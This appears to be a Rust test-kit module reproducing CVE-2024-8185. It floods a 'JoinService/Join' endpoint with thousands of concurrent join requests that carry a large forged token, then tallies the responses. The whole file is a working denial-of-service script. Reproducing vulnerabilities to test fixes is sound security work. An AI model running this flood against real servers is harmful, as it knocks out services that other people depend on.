//! Requests to join by the thousand (CVE-2024-8185), with a token that was never issued.

use std::collections::BTreeMap;

use bytes::Bytes;
use http_body_util::Full;
use hyper::client::conn::http2::SendRequest;
use rustls::ClientConfig;

use crate::peers::raw_http;

/// Sends `each` requests to join at once on each of so many connections, one connection after the
/// other. Returns how often each answer came, by its reason or its HTTP status.
///
/// # Panics
/// When a connection is refused.
pub async fn flood(
    address: &str,
    config: &ClientConfig,
    connections: usize,
    each: usize,
) -> BTreeMap<String, usize> {
    // About as large as a request to join may be.
    let token = format!("wardj1.{}", hex::encode(random_bytes()));

    let mut answers = BTreeMap::new();
    for _ in 0..connections {
        let requests = raw_http::connect(address, config.clone()).await;
        let requests_to_join = (0..each).map(|_| request_join(requests.clone(), &token));
        for reason in futures::future::join_all(requests_to_join).await {
            *answers.entry(reason).or_default() += 1;
        }
    }
    answers
}

async fn request_join(mut requests: SendRequest<Full<Bytes>>, token: &str) -> String {
    if requests.ready().await.is_err() {
        return "cut off".to_owned();
    }
    let body = raw_http::message(&raw_http::field(1, token.as_bytes()));
    let answer = raw_http::send(&mut requests, raw_http::call(JOIN, body)).await;
    let status = answer.status.map(|status| status.to_string());
    let status = status.unwrap_or_else(|| "cut off".to_owned());
    answer.reason().unwrap_or(status)
}

fn random_bytes() -> Vec<u8> {
    let mut noise = vec![0; 6_000];
    testkit::random::generator_for("noise").fill(&mut noise);
    noise
}

const JOIN: &str = "/ward.v1.JoinService/Join";
